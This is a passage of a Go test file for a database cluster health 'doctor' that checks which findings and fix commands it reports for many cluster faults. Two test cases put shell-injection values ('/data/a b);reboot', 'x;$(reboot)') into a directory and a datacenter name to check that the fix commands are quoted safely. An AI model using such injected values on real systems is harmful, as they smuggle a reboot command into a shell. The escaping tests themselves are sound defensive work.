package doctor

import (
	"context"
	"errors"
	"fmt"
	"os"
	"slices"
	"strings"
	"testing"
	"testing/synctest"
	"time"

	"helenus/internal/adminapi/operation"
	"helenus/internal/adminapi/report"
)

const gib = 1 << 30

// healthy returns a production cluster of six nodes in three racks, with one keyspace.
func healthy() *Cluster {
	c := &Cluster{Now: time.Date(2030, 1, 1, 0, 0, 0, 0, time.UTC), Metadata: &report.Metadata{Available: true}}
	c.Backup = &report.BackupHealth{Checked: c.Now, Restorable: new(c.Now.Add(-time.Second))}
	owns := map[string]float64{}
	for i := range 6 {
		address := fmt.Sprint("10.0.0.", i+1)
		n := Node{
			Member: report.Member{Address: address, Port: 7000, HostID: fmt.Sprint("id", i+1), Datacenter: "dc1",
				Rack: fmt.Sprint("rack", i%3), Liveness: report.Up, Movement: report.Normal, TokenCount: 16,
				LoadBytes: new(int64(100+i) * gib)},
			Version: report.Version{Helenus: "1.0", Build: "abc"},
			Settings: []report.Setting{{Name: "listen_address", Value: address},
				{Name: "read_request_timeout", Value: "5000ms", Hot: true}, {Name: "auto_snapshot_ttl", Value: "1d"},
				{Name: "commitlog_segment_size", Value: "1024KiB"}, {Name: "auto_snapshot", Value: "true"}},
			Hints: &report.HintSettings{Enabled: true},
			Host: report.Host{
				Mode: report.Serving, UptimeSeconds: settleSeconds,
				System: &report.System{OpenFiles: 500, OpenFilesMax: 1 << 20, MemoryMaps: 300, MemoryMapsMax: 65530,
					Swappiness: 60, ClockSynchronized: new(true),
					EphemeralPorts: []report.PortRange{{First: 32768, Last: 60999}}},
				MemoryBytes: 64 * gib, MemoryLimit: 32 * gib,
				Volumes: []report.Volume{{Directory: "/data", FileSystem: "xfs", TotalBytes: 1000 * gib,
					FreeBytes: 800 * gib, GrowthBytesPerDay: new(int64(gib))}},
				Certificates: []report.HostCertificate{{Use: "client", Managed: true, Issued: c.Now.Add(-14 * day),
					Expires: c.Now.Add(16 * day)}},
			},
		}
		for j, kind := range []report.ListenerKind{report.StorageListener, report.CQLListener, report.AdminListener} {
			n.Host.Listeners = append(n.Host.Listeners, report.Listener{Kind: kind, Address: address,
				Port: []int{7000, 9042, 7199}[j], Serving: true, Authenticated: true, Encrypted: true})
		}
		c.Nodes, owns[n.HostID] = append(c.Nodes, n), 0.5
	}
	c.Keyspaces = []Keyspace{{report.Keyspace{Name: "shop", Class: "NetworkTopologyStrategy",
		Options: map[string]string{"dc1": "3"}}, owns}}
	return c
}

// dataSpace describes a disk of 1,000 GiB, of which 400 are free.
func dataSpace(replaceableGiB, largestSSTableGiB int64) report.DataSpace {
	return report.DataSpace{TotalBytes: 1000 * gib, FreeBytes: 400 * gib, ReplaceableBytes: replaceableGiB * gib,
		LargestSSTableBytes: largestSSTableGiB * gib, LargestSSTableOf: "shop.orders", GrowthBytesPerDay: gib}
}

// fill puts needed data and garbage, in GiB, on the node's disk of 1,000 GiB, and returns its volume.
func fill(n *Node, needed, garbage int64) *report.Volume {
	v := &n.Host.Volumes[0]
	v.NeededBytes = needed * gib
	v.GarbageBytes = garbage * gib
	v.FreeBytes = v.TotalBytes - v.NeededBytes - v.GarbageBytes
	return v
}

// withStuckGarbage gives the node a table whose compaction is disabled, on a disk that has 400 GiB free.
func withStuckGarbage(n *Node) *report.Volume {
	hold := report.Hold{Why: "automatic compaction is disabled", Release: "ctl enableautocompaction"}
	n.Tables = []report.TableTrouble{{Keyspace: "shop", Table: "orders",
		StuckGarbage: &report.StuckGarbage{Bytes: 400 * gib, Hold: hold}}}

	v := fill(n, 200, 400)
	v.StuckBytes = v.GarbageBytes
	return v
}

func TestDiskLimitIsDocumented(t *testing.T) {
	const limit = report.DiskPercentMax
	for file, want := range map[string]string{
		"monitoring/alerts.yml": fmt.Sprintf("helenus_disk_unreclaimable_ratio > %v\n", limit/100.0),
		"operations/doctor.md":  fmt.Sprintf("the commit log or hints is %d%% full", limit),
		"operations/limits.md": fmt.Sprintf("overwritten, deleted or expire | %d%% |\n| only grow, or expire by time "+
			"window | %d%% |", report.ChangingDiskPercentMax, limit),
		"operations/sizing.md": fmt.Sprintf("Disks are planned to be at most %d%% full", limit),
	} {
		text, err := os.ReadFile("../../docs/" + file)
		if err != nil || !strings.Contains(string(text), want) {
			t.Errorf("docs/%s does not say %q: %v", file, want, err)
		}
	}
}

func simple(c *Cluster) {
	c.Keyspaces[0].Class, c.Keyspaces[0].Options = "SimpleStrategy", map[string]string{"replication_factor": "3"}
}

// TestRules changes a healthy cluster, usually its second node, and expects one finding or none.
func TestRules(t *testing.T) {
	client := func(c *Cluster, days ...int) {
		for _, d := range days {
			c.Certificates.Certificates = append(c.Certificates.Certificates,
				report.Certificate{Kind: "client", Name: "orders", ID: "ab12", Expires: c.Now.AddDate(0, 0, d)})
		}
	}
	isolate := func(c *Cluster, n *Node, mode report.Mode) {
		n.Host.Mode, n.Host.Listeners[1].Serving = mode, false
		n.SeesDown, c.Nodes[0].SeesDown = []string{"id1"}, []string{n.HostID}
	}
	type counts = report.StatementCounts
	statement := func(kind report.StatementKind, n counts) report.Statement {
		return report.Statement{ID: "0123456789abcdef", Role: "app", Text: "TEXT", Kind: kind, Keyspace: "shop",
			Table: "orders", StatementCounts: n}
	}
	read := func(n counts) report.Statement { return statement(report.ReadStatement, n) }
	write := func(n counts) report.Statement { return statement(report.InsertStatement, n) }
	growing := func(bytes, seconds int64) report.Statement {
		s := write(counts{Calls: 1})
		s.Growth = report.PartitionGrowth{Bytes: bytes, Seconds: seconds}
		return s
	}
	runs := func(statements ...report.Statement) func(*Cluster, *Node) {
		return func(c *Cluster, _ *Node) { c.Statements.Statements = statements }
	}
	deletes := write(counts{Calls: 1, Deletes: 1})
	triggered := map[string]bool{}
	for i, tt := range []struct {
		change func(c *Cluster, n *Node)
		want   string // severity, rule and nodes; empty if there must be no finding
		text   string // a part of the problem, the reason or the fix
	}{
		{func(*Cluster, *Node) {}, "", ""},
		{func(_ *Cluster, n *Node) { *n = Node{Member: n.Member, Error: "refused"} },
			"critical node-unavailable [10.0.0.2]", "could not be checked: refused"},
		{func(_ *Cluster, n *Node) {
			n.LoadBytes = nil
			n.Host.Shortage = &report.Shortage{MissingBytes: 100, UnownedBytes: 200, SnapshotBytes: 300, ForeignBytes: 50,
				DisabledGarbageBytes: 1, LargestTable: "shop.orders", LargestTableBytes: 900}
		}, "critical disk-full [10.0.0.2]", "-t NAME (frees about 300 bytes). (2) Run ctl cleanup on the node (frees " +
			"about 200 bytes). (3) Enlarge the volume by more than 100 bytes. (4) Remove the files of other programs " +
			"from the volume (frees about 50 bytes). (5) DELETE"},
		{func(_ *Cluster, n *Node) { n.Trouble = "rejects writes" },
			"critical node-trouble [10.0.0.2]", "rejects writes"},
		{func(c *Cluster, n *Node) {
			n.Trouble = report.DiskHung + ": /data"
			c.Nodes[0].Host.Blocked = []string{n.HostID}
		}, "critical disk-hung [10.0.0.2]", "/data"},
		{func(c *Cluster, _ *Node) {
			c.Movement.BlockedKeyspaces = []report.BlockedKeyspace{{Keyspace: "shop", Reason: "down", Revert: "ALTER"}}
		}, "warning movement-blocked []", "To take it back instead: ALTER"},
		{func(c *Cluster, _ *Node) { c.Failures = []string{"the repair status: busy"} },
			"warning incomplete []", "Cannot read the repair status: busy"},
		{func(c *Cluster, _ *Node) {
			c.Metadata = &report.Metadata{Voters: []report.Voter{{Address: "a", Liveness: report.Up}, {Address: "b"}}}
		}, "critical metadata-quorum [b]", "recovery.md"},
		{func(c *Cluster, _ *Node) {
			c.Metadata.Member = true
			c.Metadata.Waiting = "the recovery is waiting for 10.0.0.2"
		}, "critical metadata-quorum []", "recovery.md"},
		{func(c *Cluster, _ *Node) {
			c.Metadata.Orphans = []report.Creation{{Kind: report.FeedCreation, Name: "leak", Creator: "role ann"}}
		}, "warning dropped-creator []", "ctl feed drop leak"},
		{func(_ *Cluster, n *Node) {
			n.Jobs = []report.Job{{ID: "7", Kind: "repair", Waiting: &report.JobWait{For: "a move", Seconds: 60}},
				{ID: "8", Waiting: &report.JobWait{Seconds: 59}}, {ID: "9"}}
		}, "warning job-waiting [10.0.0.2]", "The repair job 7 waits for a move"},
		{func(_ *Cluster, n *Node) {
			interrupted := report.Job{Kind: report.ViewBuildJob, State: report.Interrupted, Error: "of a restart"}
			stopped := interrupted
			stopped.ErrorKind, stopped.Error = report.Invalid, "of a row"
			n.Jobs = []report.Job{stopped, interrupted}
		}, "critical view-build [10.0.0.2]", "A build has stopped, because of a row"},
		{func(_ *Cluster, n *Node) {
			n.Tables = []report.TableTrouble{{Keyspace: "shop", Table: "events", Unpurged: &report.Unpurged{Bytes: gib,
				NodeBytes: 2 * gib, FreeBytes: 4 * gib, Hold: report.Hold{Why: "a node is down"}}}}
		}, "warning unpurged-data [10.0.0.2]", "until the disk is full, because a node is down"},
		{func(_ *Cluster, n *Node) {
			n.Tables = []report.TableTrouble{{Keyspace: "shop", Table: "events", StaleAwaits: []string{"id5"}}}
		}, "critical stale-ranges [10.0.0.2]", "shop.events, and their repair waits for 10.0.0.5"},
		{func(_ *Cluster, n *Node) {
			rounds := &report.PaxosRounds{Bytes: gib}
			n.Tables = []report.TableTrouble{{Keyspace: "shop", Table: "locks", PaxosRounds: rounds}}
		}, "warning paxos-rounds [10.0.0.2]", "ctl repair schedule shop.locks --default"},
		{func(_ *Cluster, n *Node) { n.SeesDown = []string{"id5"} },
			"critical connectivity [10.0.0.5]", "cannot be reached from 10.0.0.2"},
		{func(_ *Cluster, n *Node) { n.Host.Blocked = []string{"id5"} },
			"critical connectivity [10.0.0.5]", "TCP and UDP port 7000"},
		{func(c *Cluster, n *Node) { isolate(c, n, report.Drained) },
			"critical node-drained [10.0.0.2]", "Restart the node"},
		{func(c *Cluster, n *Node) {
			c.Leases = []report.Lease{{Address: n.Address, Owner: "patch", Since: c.Now.Add(-leaseAgeMax)},
				{Address: "10.0.0.3", Owner: "patch", Since: c.Now.Add(-leaseAgeMax / 2)}}
		}, "warning old-lease [10.0.0.2]", "ctl maintenance end --all --owner patch"},
		{func(_ *Cluster, n *Node) { n.Restart.Error = "unknown setting" },
			"warning restart-fails [10.0.0.2]", "unknown setting"},
		{func(_ *Cluster, n *Node) { n.Restart.Settings = []string{"memory_limit"} },
			"warning restart-pending [10.0.0.2]", "memory_limit"},
		{func(_ *Cluster, n *Node) { n.Restart.Build = "next" }, "warning restart-pending [10.0.0.2]", "Build next"},
		{func(c *Cluster, n *Node) { isolate(c, n, report.Draining) }, "critical node-drained [10.0.0.2]", "draining"},
		{func(c *Cluster, n *Node) { isolate(c, n, report.Stopped) }, "critical node-trouble [10.0.0.2]", "policy"},
		{func(c *Cluster, n *Node) { isolate(c, n, report.Starting); n.Host.UptimeSeconds-- }, "", ""},
		{func(c *Cluster, n *Node) { isolate(c, n, report.Starting) },
			"critical connectivity [10.0.0.1]; critical connectivity [10.0.0.2]; warning cql-port [10.0.0.2]", ""},
		{func(_ *Cluster, n *Node) { n.Host.DiskFaults = map[string]int{"/data": 1, "/data2": 5} },
			"critical failing-disk [10.0.0.2]", "5 SSTables in /data2"},
		{func(_ *Cluster, n *Node) { n.Host.UnflushableTables = []string{"flush shop.orders: bad row"} },
			"critical flush-failure [10.0.0.2]", "cannot be flushed: flush shop.orders"},
		{func(_ *Cluster, n *Node) { n.Host.FlushErrors = []string{"permission denied", "other"} },
			"critical flush-failure [10.0.0.2]", "2 tables failed: permission denied"},
		{func(_ *Cluster, n *Node) { n.Compactions.Disabled = []string{"shop.orders"} },
			"warning compaction-disabled [10.0.0.2]", "disabled for shop.orders"},
		{func(c *Cluster, n *Node) {
			for i, read := range []report.HeavyRead{{Tombstones: 2000}, {Tombstones: 100001, Failed: true}} {
				c.Nodes[i].Tables = []report.TableTrouble{{Keyspace: "shop", Table: "queue",
					Retention: report.Retention{
						HeavyRead: &read, Holds: []report.Hold{{Release: fmt.Sprint("command ", i)}}}}}
			}
		}, "critical tombstones [10.0.0.1 10.0.0.2]", "command 1"},
		{func(_ *Cluster, n *Node) {
			n.Tables = []report.TableTrouble{{Retention: report.Retention{ExpiredBytes: 3 << 30, WastesSpace: true}}}
		}, "warning expired-sstables [10.0.0.2]", "3 GiB of SSTables without live data"},
		{func(_ *Cluster, n *Node) {
			n.Tables = []report.TableTrouble{{Keyspace: "shop", Table: "events", LargePartitionBytes: 1 << 30,
				Retention: report.Retention{ExpiredBytes: 1}}}
		}, "warning large-partition [10.0.0.2]", "ctl tablestats shop.events"},
		{func(_ *Cluster, n *Node) {
			n.Tables = []report.TableTrouble{{Keyspace: "shop", Table: "events", AbandonedLoads: []string{"ctl load 1"}}}
		}, "warning abandoned-load [10.0.0.2]", "ctl endload shop events"},
		{func(_ *Cluster, n *Node) {
			n.Tables = []report.TableTrouble{{Suspension: &report.Suspension{Hold: report.Hold{Release: "ctl repair"}}}}
		}, "warning purging-suspended [10.0.0.2]", "To resume purging: ctl repair"},
		{func(_ *Cluster, n *Node) { n.Hints.Enabled = false }, "warning handoff [10.0.0.2]", "ctl enablehandoff"},
		{func(_ *Cluster, n *Node) { n.Hints.Paused = true }, "warning handoff [10.0.0.2]", "ctl resumehandoff"},
		{func(_ *Cluster, n *Node) { n.Hints.DisabledDatacenters = []string{"dc1"} },
			"warning handoff [10.0.0.2]", "ctl enablehintsfordc dc1"},
		{func(_ *Cluster, n *Node) { n.Tracing.Probability = 1 }, "warning tracing [10.0.0.2]", "traces 100% of"},
		{func(_ *Cluster, n *Node) { n.Tracing.Probability = 0.01 }, "", ""},

		{func(c *Cluster, _ *Node) { c.Backup.Problem = "it is full" },
			"critical backup []", "only to 2029-12-31T23:59:59Z: it is full"},
		{func(c *Cluster, _ *Node) { c.Backup.Restorable, c.Backup.Problem = nil, "no base" },
			"critical backup []", "Nothing can be restored"},
		{func(c *Cluster, _ *Node) { c.Backup = &report.BackupHealth{Problem: "not checked yet"} }, "", ""},
		{func(c *Cluster, _ *Node) { c.Backup.Diverged, c.Backup.Problem = true, "rolled back" },
			"critical backup-diverged []", "--new-history"},
		{func(c *Cluster, _ *Node) { c.Backup.Missing = "x" }, "warning backup []", "ctl backup now"},
		{func(_ *Cluster, n *Node) { n.Backup.Problem = "denied" }, "warning backup-upload [10.0.0.2]", "denied"},
		{func(c *Cluster, _ *Node) { c.Backup.Drill = &report.Restore{State: report.Failed, Error: "wrong key"} },
			"warning backup-drill []", "failed: wrong key"},
		{func(c *Cluster, _ *Node) { c.Backup.DrillOverdue = true }, "warning backup-drill []", "not running"},
		{func(c *Cluster, _ *Node) { c.Backup.Drill = &report.Restore{State: report.Done} }, "", ""},
		{func(c *Cluster, _ *Node) { c.Feeds = []report.FeedHealth{{State: report.FeedScanning}} }, "", ""},
		{func(c *Cluster, _ *Node) { c.Feeds = []report.FeedHealth{{Problem: "denied"}} }, "warning feed []", "denied"},
		{func(c *Cluster, _ *Node) { c.Backup = nil }, "warning no-backup []", "ctl backup enable"},
		{func(c *Cluster, _ *Node) {
			c.Backup = nil
			for i := range c.Nodes {
				c.Nodes[i].LoadBytes = new(int64(gib - 1))
			}
		}, "", ""},
		{func(c *Cluster, n *Node) {
			n.Host.AWS = &report.AWS{Retained: []report.RetainedInstance{{ID: "i-1", Group: "a", Region: "r"}}}
			c.Nodes[0].Host.AWS = n.Host.AWS
		}, "warning retained-instance []", "--auto-scaling-group-name a --region r --instance-id i-1"},
		{func(_ *Cluster, n *Node) { n.Host.AWS = &report.AWS{UnusedVolumes: []string{"vol-1"}} },
			"warning unused-volume []", "--volume-id vol-1"},
		{func(_ *Cluster, n *Node) {
			n.Host.AWS = &report.AWS{Failures: []report.AWSFailure{{Action: "s3:GetObject", Seconds: 299},
				{Action: "s3:PutObject", Seconds: 300, Error: "denied"}}}
		}, "warning aws-api [10.0.0.2]", "s3:PutObject has failed for 5 minutes: denied"},

		{func(_ *Cluster, n *Node) { n.Host.Listeners[1].Serving = false },
			"warning cql-port [10.0.0.2]", "ctl enablebinary"},
		{func(_ *Cluster, n *Node) { n.Host.Listeners[1].Serving, n.Movement = false, report.Joining }, "", ""},
		{func(_ *Cluster, n *Node) { n.Host.Listeners[1].Address = "::1" },
			"warning cql-port [10.0.0.2]", "rpc_address"},
		{func(c *Cluster, n *Node) {
			n.Host.Listeners[0].Authenticated, c.Nodes[3].Host.Listeners[0].Authenticated = false, false
		}, "critical open-port [10.0.0.2 10.0.0.4]", "encryption.md"},
		{func(_ *Cluster, n *Node) { n.Host.Listeners[1].Authenticated = false },
			"critical open-port [10.0.0.2]", "PasswordAuthenticator"},
		{func(_ *Cluster, n *Node) { n.Host.Listeners[1].Encrypted = false },
			"warning open-port [10.0.0.2]", "CQL port 9042 accepts connections without TLS"},
		{func(_ *Cluster, n *Node) { n.Host.Listeners[2] = report.Listener{Address: "127.0.0.1"} }, "", ""},
		{func(_ *Cluster, n *Node) { n.Host.System.EphemeralPorts[0].First = 9042 },
			"warning ephemeral-port [10.0.0.2]", "Add 9042"},
		{func(_ *Cluster, n *Node) {
			n.Host.System.EphemeralPorts[0].First = 9000
			n.Host.System.ReservedPorts = []report.PortRange{{First: 9042, Last: 9042}}
		}, "", ""},

		{func(_ *Cluster, n *Node) { n.Host.Volumes[0].FreeBytes = 201 * gib }, "", ""},
		{func(_ *Cluster, n *Node) { n.Host.Volumes[0].FreeBytes = 200 * gib },
			"warning disk-space [10.0.0.2]", "/data is 80% full, with 200 GiB free"},
		{func(_ *Cluster, n *Node) { n.Host.Volumes[0].FreeBytes = 100 * gib },
			"critical disk-space [10.0.0.2]", "90% full"},
		{func(_ *Cluster, n *Node) { n.Host.Volumes[0] = report.Volume{Directory: "/data", Error: "I/O error"} },
			"critical disk-space [10.0.0.2]", "I/O error"},
		{func(_ *Cluster, n *Node) { *n.Host.Volumes[0].GrowthBytesPerDay = 80 * gib },
			"warning disk-growth [10.0.0.2]", "full in 10 days"},
		{func(_ *Cluster, n *Node) { *n.Host.Volumes[0].GrowthBytesPerDay = 800 * gib },
			"critical disk-growth [10.0.0.2]", "full in 24 hours"},
		{func(_ *Cluster, n *Node) { *n.Host.Volumes[0].GrowthBytesPerDay = 1 }, "", ""},
		{func(_ *Cluster, n *Node) { *n.Host.Volumes[0].GrowthBytesPerDay = -gib }, "", ""},

		// A disk that is full by design.
		{func(_ *Cluster, n *Node) { fill(n, 700, 180) }, "", ""},
		{func(_ *Cluster, n *Node) { fill(n, 880, 0).GarbageUnmeasured = true }, "", ""},
		{func(_ *Cluster, n *Node) { *fill(n, 700, 180).GrowthBytesPerDay = 20 * gib }, "", ""},
		{func(_ *Cluster, n *Node) { fill(n, 700, 150).UsedGrowthBytesPerDay = new(int64(800 * gib)) }, "", ""},
		{func(_ *Cluster, n *Node) { fill(n, 780, 10) }, "", ""},
		{func(_ *Cluster, n *Node) { fill(n, 760, 110) },
			"warning disk-space [10.0.0.2]", "the limit for tables that change is 70%"},
		{func(_ *Cluster, n *Node) { fill(n, 700, 180).StuckBytes = 120 * gib },
			"warning disk-space [10.0.0.2]", "Without the garbage that the node can reclaim, it is 82% full"},
		{func(_ *Cluster, n *Node) { fill(n, 910, 0).GarbageUnmeasured = true },
			"warning disk-space [10.0.0.2]", "91% full"},
		{func(_ *Cluster, n *Node) { fill(n, 600, 350) }, "critical disk-space [10.0.0.2]", "95% full"},
		{func(_ *Cluster, n *Node) { *fill(n, 700, 180).GrowthBytesPerDay = 30 * gib },
			"warning disk-growth [10.0.0.2]", "full in 10 days"},
		{func(_ *Cluster, n *Node) { withStuckGarbage(n) },
			"warning garbage [10.0.0.2]", "but automatic compaction is disabled"},
		{func(_ *Cluster, n *Node) { withStuckGarbage(n).UsedGrowthBytesPerDay = new(int64(200 * gib)) },
			"critical garbage [10.0.0.2]", "the disk will be full in 2 days"},
		{func(_ *Cluster, n *Node) { fill(n, 600, 300) }, "", ""},
		{func(_ *Cluster, n *Node) {
			fill(n, 700, 180)
			n.Compactions = report.CompactionStats{ThroughputBytes: 1 << 20, ThroughputIsFixed: true}
		}, "", ""},
		{func(_ *Cluster, n *Node) {
			fill(n, 600, 300).UsedGrowthBytesPerDay = new(int64(20 * gib))
			n.Compactions = report.CompactionStats{ThroughputBytes: 1 << 20, ThroughputIsFixed: true}
		}, "warning compaction-throttled [10.0.0.2]", "limited to 1 MiB/s. At the recent rate, the disk will be full in 5"},
		{func(_ *Cluster, n *Node) {
			n.Tables = []report.TableTrouble{{Keyspace: "shop", Table: "queue",
				Retention:      report.Retention{WastesSpace: true, ExpiredBytes: 8 * gib},
				KeptTombstones: &report.KeptTombstones{Bytes: 9 * gib, TableBytes: 10 * gib, Release: "ALTER"}}}
		}, "warning kept-tombstones [10.0.0.2]", "above 0, is safe here"},

		{func(_ *Cluster, n *Node) { n.Host.Data = dataSpace(116, 1) }, "", ""},
		{func(_ *Cluster, n *Node) { n.Host.Data = dataSpace(111, 1) },
			"warning replacement-space [10.0.0.2]", "cannot replace the node in 10 days"},
		{func(_ *Cluster, n *Node) { n.Host.Data = dataSpace(100, 1) },
			"critical replacement-space [10.0.0.2]", "cannot replace the node now"},
		{func(_ *Cluster, n *Node) { n.Host.Data = dataSpace(900, 99) }, "", ""},
		{func(_ *Cluster, n *Node) { n.Host.Data = dataSpace(900, 101) },
			"warning large-sstable [10.0.0.2]", "ctl compact shop orders"},
		{func(_ *Cluster, n *Node) { n.Host.Data = dataSpace(900, 401) },
			"critical large-sstable [10.0.0.2]", "enlarge the disk"},
		{func(_ *Cluster, n *Node) { n.Host.Volumes[0].FileSystem = "tmpfs" },
			"critical filesystem [10.0.0.2]", "reboot"},
		{func(_ *Cluster, n *Node) { n.Host.Volumes[0].FileSystem = "fuse.s3fs" },
			"warning filesystem [10.0.0.2]", "/data is on fuse.s3fs"},
		{func(_ *Cluster, n *Node) {
			n.Host.Volumes[0].FileSystem = "ext4"
			n.Host.Volumes[0].RootReservedBytes = 50 * gib
			n.Host.Volumes[0].Directory = "/data/a b);reboot"
		}, "warning root-reserve [10.0.0.2]", "tune2fs -m 0 $(findmnt -no SOURCE -T '/data/a b);reboot')"},
		{func(_ *Cluster, n *Node) {
			n.Host.Volumes[0].FileSystem = "ext4"
			n.Host.Volumes[0].RootReservedBytes = 16 << 20 // as after tune2fs -m 0
		}, "", ""},
		{func(_ *Cluster, n *Node) { n.Host.System.OpenFilesMax = 4096 },
			"warning limits [10.0.0.2]", "only 4096 files"},
		{func(_ *Cluster, n *Node) { n.Host.System.OpenFiles = 900_000 },
			"critical limits [10.0.0.2]", "LimitNOFILE=2097152"},
		{func(_ *Cluster, n *Node) { n.Host.System.MemoryMaps = 60_000 },
			"critical limits [10.0.0.2]", "vm.max_map_count"},
		{func(_ *Cluster, n *Node) { n.Host.MemoryBytes = 16 * gib }, "warning memory [10.0.0.2]", "only 16 GiB"},
		{func(_ *Cluster, n *Node) {
			n.Slow = []report.Slowness{{Resource: report.SlowNetwork, Evidence: "a round trip takes 40ms"}}
		}, "warning slow-node [10.0.0.2]", "network is slow: a round trip takes 40ms"},
		{func(_ *Cluster, n *Node) { n.Host.FilterBytes, n.Host.BlockCacheBytes = 8*gib, 8*gib }, "", ""},
		{func(_ *Cluster, n *Node) { n.Host.FilterBytes, n.Host.BlockCacheBytes = 9*gib, 8*gib },
			"warning bloom-filters [10.0.0.2]", "take 9 GiB"},
		{func(_ *Cluster, n *Node) { n.Host.System.SwapBytes = gib }, "warning swap [10.0.0.2]", "swappiness=60"},
		{func(_ *Cluster, n *Node) { n.Host.System.SwapBytes, n.Host.System.Swappiness = gib, 1 }, "", ""},
		{func(_ *Cluster, n *Node) { n.Host.System.SwappedBytes = gib }, "warning swap [10.0.0.2]", "1 GiB"},
		{func(_ *Cluster, n *Node) { *n.Host.System.ClockSynchronized = false },
			"warning time-sync [10.0.0.2]", "timedatectl"},
		{func(_ *Cluster, n *Node) { n.ClockSkewMillis = 2000 }, "warning clock-skew [10.0.0.2]", "2s ahead"},
		{func(_ *Cluster, n *Node) { n.ClockSkewMillis = -60_000 }, "critical clock-skew [10.0.0.2]", "1m0s behind"},
		{func(_ *Cluster, n *Node) { n.Host = report.Host{} }, "", ""},

		{func(c *Cluster, _ *Node) { c.Keyspaces[0].Options["dc1"] = "7" },
			"warning replication-factor []", "ctl replication shop dc1:6"},
		{func(c *Cluster, _ *Node) { c.Keyspaces[0].Options["typo"] = "3" },
			"critical replication-factor []", "or: ctl replication shop dc1:3\n"},
		{func(c *Cluster, _ *Node) { c.Keyspaces[0].Options["old"] = "0" }, "", ""},
		{func(c *Cluster, _ *Node) { c.Keyspaces[0].Options["dc1"] = "1" }, "warning few-replicas []", "one copy"},
		{func(c *Cluster, _ *Node) { c.Keyspaces[0].Options["dc1"] = "2" },
			"warning few-replicas []", "ctl replication shop dc1:3"},
		{func(c *Cluster, n *Node) { simple(c); n.Datacenter = "dc2" },
			"critical simple-strategy []", "ctl replication shop dc1:3,dc2:1"},
		{func(c *Cluster, n *Node) { simple(c); n.Datacenter = "x;$(reboot)" },
			"critical simple-strategy []", "ctl replication shop dc1:3,'x;$(reboot):1'"},
		{func(c *Cluster, _ *Node) { simple(c) }, "warning simple-strategy []", "across 3 racks"},
		{func(c *Cluster, _ *Node) { simple(c); c.Nodes = c.Nodes[:3] }, "", ""},
		{func(c *Cluster, _ *Node) { c.Nodes[2].Rack, c.Nodes[5].Rack = "rack0", "rack1" },
			"warning racks []", "only 2 racks"},
		{func(c *Cluster, _ *Node) { c.Keyspaces[0].Options["dc1"] = "5" }, "", ""},
		{func(c *Cluster, _ *Node) {
			for i := range c.Nodes {
				c.Nodes[i].Rack = "rack1"
			}
		}, "", ""},
		{func(c *Cluster, _ *Node) { c.Nodes, c.Keyspaces[0].Owns["id3"] = c.Nodes[:5], 1 },
			"warning racks []", "between 1 and 2 nodes"},
		{func(c *Cluster, n *Node) {
			c.Keyspaces[0].Owns["id2"] = 0.7
			c.Keyspaces[0].Owns["id5"] = 0.3
			*c.Nodes[4].LoadBytes = 60 * gib
		}, "warning token-imbalance [10.0.0.2]", "owns 70% of keyspace shop, but its fair share is 50%"},
		{func(c *Cluster, _ *Node) { skewSlightly(c, 0) }, "warning token-imbalance [10.0.0.2]",
			"owns 55% of keyspace shop, but its fair share is 50%"},
		{func(c *Cluster, _ *Node) { skewSlightly(c, gib) }, "", ""},
		{func(c *Cluster, n *Node) {
			c.Keyspaces[0].Owns["id2"], n.TokenCount = 1, 32
		}, "", ""},
		{func(c *Cluster, n *Node) { c.Keyspaces[0].Owns["id2"], n.Movement = 1, report.Moving }, "", ""},
		{func(c *Cluster, n *Node) { // token shares do not count then
			c.Keyspaces[0].Owns["id2"], c.Balance.Measured = 1, true
			c.Balance.Skew = &report.Skew{Node: n.Address, By: "bytes", Ratio: 1.5, Exceeds: true, Fixable: true}
		}, "warning skew [10.0.0.2]", "1.50 times its share of bytes"},
		{func(c *Cluster, n *Node) {
			c.Loads = report.NodeLoads{By: "bytes", Tolerance: 0.1, Nodes: []report.NodeLoad{
				{Node: "10.0.0.1", ActualRatio: 1.3},
				{Node: n.Address, Actual: gib, ActualRatio: 0.5, ExpectedRatio: 1, MainCause: report.CauseMissing,
					Causes: []report.LoadCause{{Cause: report.CauseMissing, Amount: -gib}}},
			}}
		}, "warning skew [10.0.0.2]", "0.50 times its share of bytes (1 GiB), and 1.00 times is expected"},
		{func(_ *Cluster, n *Node) { *n.LoadBytes = 200 * gib },
			"warning load-imbalance [10.0.0.2]", "stores 200 GiB, but its ownership explains only 103 GiB"},

		{func(_ *Cluster, n *Node) { n.Version.Build = "def" },
			"warning versions [10.0.0.2]", "1.0 (abc) on 5 nodes, 1.0 (def) on 1 node"},
		{func(_ *Cluster, n *Node) { n.Settings[1].Value = "7000ms" },
			"warning settings [10.0.0.2]", "read_request_timeout differs: 5s on 5 nodes, 7s on 1 node"},
		{func(_ *Cluster, n *Node) { n.Settings[4].Value = "false" }, "warning settings [10.0.0.2]", "rolling restart"},
		{func(_ *Cluster, n *Node) {
			n.Settings[2].Value = "24h"
			n.Settings[3].Value = "1MiB"
			n.Settings[4].Value = "on"
		}, "", ""},
		{func(_ *Cluster, n *Node) { n.Settings = n.Settings[:1] }, "", ""},
		{func(c *Cluster, _ *Node) {
			for i := range c.Nodes {
				c.Nodes[i].Settings[0] = report.Setting{Name: "replace_address_first_boot", Value: fmt.Sprint(i)}
			}
		}, "", ""},
		{func(c *Cluster, _ *Node) {
			c.Repairs = report.RepairStatus{Waits: "paused",
				Tables: []report.RepairTable{{Keyspace: "shop", Table: "orders", Late: 1, Ranges: 9},
					{Table: "new", Never: 9}}}
		}, "warning repair-overdue []", "overdue for shop.orders (1 of 9 ranges): paused."},
		{func(_ *Cluster, n *Node) {
			n.Compactions = report.CompactionStats{ThroughputBytes: 64 << 20, Active: make([]report.Compaction, 1),
				Pending: []report.PendingCompactions{{Tasks: 3}, {Keyspace: "shop", Table: "orders", Tasks: 30}}}
		}, "warning compaction-backlog [10.0.0.2]", "ctl setcompactionthroughput 128"},

		{func(c *Cluster, n *Node) {
			n.Host.Certificates[0] = report.HostCertificate{Issued: c.Now.Add(-345 * day), Expires: c.Now.Add(20 * day)}
		}, "warning certificates [10.0.0.2]", "ctl reloadssl"},
		{func(c *Cluster, n *Node) { n.Host.Certificates[0].Expires = c.Now.Add(-3 * time.Hour) },
			"critical certificates [10.0.0.2]", "expired 3 hours ago"},
		{func(c *Cluster, _ *Node) {
			c.Certificates.Certificates = []report.Certificate{{Kind: "ca", Expires: c.Now.Add(6 * day)}}
		}, "critical certificates []", "CA expires in 6 days"},
		{func(c *Cluster, _ *Node) { client(c, 5) }, "warning certificates []", "ctl cert revoke ab12"},
		{func(c *Cluster, _ *Node) { client(c, 90, 5) }, "", ""},
